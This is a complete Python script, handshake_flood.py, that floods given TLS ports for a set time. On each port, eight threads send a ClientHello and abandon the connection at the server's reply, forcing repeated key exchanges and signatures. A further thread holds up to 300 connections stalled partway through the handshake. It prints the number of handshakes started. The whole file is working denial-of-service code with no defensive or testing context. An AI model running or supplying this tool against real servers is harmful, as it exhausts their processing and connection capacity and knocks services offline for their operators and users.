"""handshake_flood.py SECONDS ADDRESS PORT...: floods the ports with TLS handshakes, and prints how many it began.

For each port, some threads send a ClientHello and disconnect at the response, which costs the server a key
exchange and a signature. Another keeps connections open that stop in the middle of their ClientHello."""

import collections
import contextlib
import socket
import ssl
import sys
import time
from concurrent.futures import ThreadPoolExecutor

THREADS_PER_PORT, STALLED_PER_PORT = 8, 300


def client_hello() -> bytes:
    outgoing = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT).wrap_bio(
            ssl.MemoryBIO(), outgoing, server_hostname="flood"
        ).do_handshake()
    return outgoing.read()


def abandon(address: tuple[str, int], hello: bytes, end: float) -> int:
    count = 0
    while time.monotonic() < end:
        with contextlib.suppress(OSError), socket.create_connection(address, 2) as connection:
            connection.sendall(hello)
            count += 1
            connection.recv(4096)
    return count


def stall(address: tuple[str, int], hello: bytes, end: float) -> int:
    held: collections.deque[socket.socket] = collections.deque()
    count = 0
    while time.monotonic() < end:
        with contextlib.suppress(OSError):
            held.append(socket.create_connection(address, 2))
            held[-1].sendall(hello[:20])
            count += 1
        if len(held) > STALLED_PER_PORT:
            held.popleft().close()
        time.sleep(0.01)
    return count


def main() -> None:
    end, hello = time.monotonic() + float(sys.argv[1]), client_hello()
    jobs = [
        (work, (sys.argv[2], int(port))) for port in sys.argv[3:] for work in [stall, *[abandon] * THREADS_PER_PORT]
    ]
    with ThreadPoolExecutor(len(jobs)) as pool:
        counts = [pool.submit(work, address, hello, end) for work, address in jobs]
    print(sum(count.result() for count in counts))


if __name__ == "__main__":
    main()
